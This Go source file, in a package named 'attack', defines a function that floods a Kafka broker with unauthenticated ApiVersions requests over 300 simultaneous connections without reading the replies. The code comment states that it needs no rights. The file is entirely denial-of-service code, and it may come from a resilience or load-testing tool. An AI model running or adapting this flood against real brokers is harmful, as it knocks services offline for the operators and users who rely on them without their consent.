package attack

import (
	"bytes"
	"context"
	"io"
	"net"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// RequestFlood sends small, valid requests on 300 connections, as fast as they are
// taken and without waiting for their replies. It needs no rights.
func RequestFlood(ctx context.Context, t Target) error {
	send := neverReading(bytes.Repeat(frame(kmsg.NewPtrApiVersionsRequest()), 100))
	return crowd(ctx, 300, t.dial, func(conn net.Conn) error {
		go io.Copy(io.Discard, conn) // until crowd closes it
		return send(conn)
	})
}
